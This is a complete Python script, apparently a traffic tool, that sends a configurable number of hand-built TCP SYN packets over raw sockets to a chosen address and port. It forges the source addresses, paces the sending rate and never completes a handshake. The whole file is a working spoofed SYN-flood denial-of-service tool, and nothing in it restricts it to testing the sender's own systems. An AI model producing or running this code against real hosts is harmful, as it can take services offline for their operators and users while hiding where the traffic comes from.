#!/usr/bin/python3
"""Sends COUNT SYNs to a port, RATE a second, from the silent addresses SOURCE. No handshake is completed.

    syn_flood.py COUNT RATE ADDRESS PORT SOURCE...

It prints how many SYNs found no route.
"""

import errno
import random
import socket
import struct
import sys
import time

BURST = 40
FIRST_PORT = 1024
# Those of Linux: the MSS, SACK, a time stamp and the window scale.
OPTIONS = bytes.fromhex("020405a0 0402 080a0000000100000000 01 030307")


def syn(source: bytes, source_port: int, address: bytes, port: int) -> bytes:
    """Returns an IP packet. The kernel completes the header of IPv4."""
    length = 20 + len(OPTIONS)
    tcp = struct.pack("!HHIIBBH", source_port, port, random.getrandbits(32), 0, length << 2, 2, 64240)
    checksum = -(int.from_bytes(source + address + tcp + OPTIONS, "big") + socket.IPPROTO_TCP + length) % 0xFFFF
    if len(address) == 4:
        head = struct.pack("!BBHIBBH", 0x45, 0, 20 + length, 0, 64, socket.IPPROTO_TCP, 0)
    else:
        head = struct.pack("!IHBB", 6 << 28, length, socket.IPPROTO_TCP, 64)
    return head + source + address + tcp + struct.pack("!HH", checksum, 0) + OPTIONS


def flood(count: int, rate: int, address: str, port: int, sources: list[str]) -> int:
    """Returns the number of SYNs without a route, as while a router changes its next hop."""
    family = socket.AF_INET6 if ":" in address else socket.AF_INET
    target, *senders = (socket.inet_pton(family, text) for text in (address, *sources))
    unrouted = 0
    due = time.monotonic()
    with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as raw:
        for n in range(count):
            turn, sender = divmod(n, len(senders))
            try:
                raw.sendto(syn(senders[sender], FIRST_PORT + turn % (65536 - FIRST_PORT), target, port), (address, 0))
            except OSError as error:
                if error.errno not in (errno.ENETUNREACH, errno.EHOSTUNREACH):
                    raise
                unrouted += 1
            if n % BURST == BURST - 1:
                # It makes up for only a short delay, so that no long burst follows a stall of the machine.
                due = max(due + BURST / rate, time.monotonic() - 0.02)
                time.sleep(max(0, due - time.monotonic()))
    return unrouted


if __name__ == "__main__":
    if len(sys.argv) < 6:
        sys.exit(__doc__)
    print(flood(int(sys.argv[1]), int(sys.argv[2]), sys.argv[3], int(sys.argv[4]), sys.argv[5:]))
